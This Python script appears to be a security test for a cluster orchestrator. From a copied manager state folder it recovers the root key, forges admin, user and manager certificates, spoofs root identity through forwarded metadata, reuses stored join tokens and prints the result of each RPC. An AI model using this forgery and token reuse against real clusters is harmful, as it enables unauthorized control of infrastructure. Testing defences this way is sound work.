"""Attacks a cluster with the copy of a manager's state folder, and prints each call's result.

Its arguments are the folder, and a JSON object with the cluster's current addresses.
"""

import asyncio
import json
import sys
from collections.abc import Awaitable, Iterator
from datetime import UTC, datetime, timedelta
from pathlib import Path

import grpc.aio

from swarm import api
from swarm.api.v1.control_pb2_grpc import ControlStub
from swarm.api.v1.image_pb2_grpc import ImagePeerStub
from swarm.api.v1.join_pb2_grpc import CertificatesStub, JoinStub
from swarm.api.v1.raft_pb2_grpc import RaftStub
from swarm.api.v1.volume_pb2_grpc import VolumeNodeStub
from swarm.manager.api.calls.callers import FORWARDED_FOR
from swarm.manager.core.cluster import recovery
from swarm.manager.core.store import Store
from swarm.manager.storage.raft_disk import RaftDisk
from swarm.node.state import StateFolder
from swarm.security import certificates
from swarm.security.certificates import KeyPair, Role, create_request
from swarm.security.node_keys import NodeBundle, NodeKeys
from swarm.security.tickets import issue_ticket
from swarm.security.tls import join_channel, manager_channel, node_channel
from swarm.worker.images.fetcher import TICKET
from tests.support.users import ROOT


def read_store(folder: Path) -> Store:
    state = StateFolder(folder)
    opened = RaftDisk.open(state.raft, state.lock)
    log = opened.storage
    entries = log.entries(log.first_index(), log.last_index() + 1, sys.maxsize)
    recovery.apply_all(opened.store, log.initial_state()[1], entries)
    return opened.store


def forge_bundles(store: Store) -> Iterator[NodeBundle]:
    """Yield certificates for a new admin, each user, a new manager and each node."""
    cluster, keys = store.cluster(), create_request()
    root = KeyPair(cluster.root_certificate_pem, cluster.secrets.root_key_pem)
    shared = {"cluster_id": cluster.id, "now": datetime.now(UTC), "lifetime": timedelta(days=1)}
    for name in ("mallory", *(user.spec.annotations.name for user in store.rows(api.User))):
        pem = certificates.issue_user_certificate(root, keys.csr_pem, name=name, **shared)
        yield NodeBundle(keys.key_pem, pem, root.certificate_pem)
    for key in (certificates.key_id_of_request(keys.csr_pem), *(n.id for n in store.nodes())):
        pem = certificates.issue_node_certificate(
            root, keys.csr_pem, node_id=key, role=Role.MANAGER, **shared
        )
        yield NodeBundle(keys.key_pem, pem, root.certificate_pem)


async def report(call: Awaitable[object]) -> None:
    try:
        await call
        print("OK")
    except grpc.aio.AioRpcError as error:
        print(error.code().name, error.details())


async def attack(folder: Path, hosts: list[str], agents: dict[str, str]) -> None:
    store, own = read_store(folder), NodeKeys(folder).load()
    for bundle in (own, *forge_bundles(store)):
        for host in hosts:
            async with manager_channel(f"{host}:2378", bundle) as channel:
                for_root = ((FORWARDED_FOR, ROOT.SerializeToString()),)
                renewal = api.RenewCertificateRequest(
                    csr_pem=create_request(bundle.key_pem).csr_pem
                )
                await report(
                    ControlStub(channel).ListUsers(api.ListUsersRequest(), metadata=for_root)
                )
                await report(CertificatesStub(channel).RenewCertificate(renewal))
                await report(RaftStub(channel).Stream(timeout=10))
        ticket = ((TICKET, issue_ticket(bundle, bundle.identity.node_id, now=datetime.now(UTC))),)
        for node_id, address in agents.items():
            async with node_channel(address, node_id, bundle) as channel:
                await report(VolumeNodeStub(channel).List(api.NodeVolumesRequest()))
                await report(
                    ImagePeerStub(channel).FindPulled(api.PulledImageRequest(), metadata=ticket)
                )
    for token in (store.cluster().secrets.worker_token, store.cluster().secrets.manager_token):
        request = api.JoinClusterRequest(token=token, csr_pem=create_request().csr_pem)
        async with join_channel(f"{hosts[0]}:2377", own.root_pem) as channel:
            await report(JoinStub(channel).JoinCluster(request))


if __name__ == "__main__":
    asyncio.run(attack(Path(sys.argv[1]), **json.loads(sys.argv[2])))
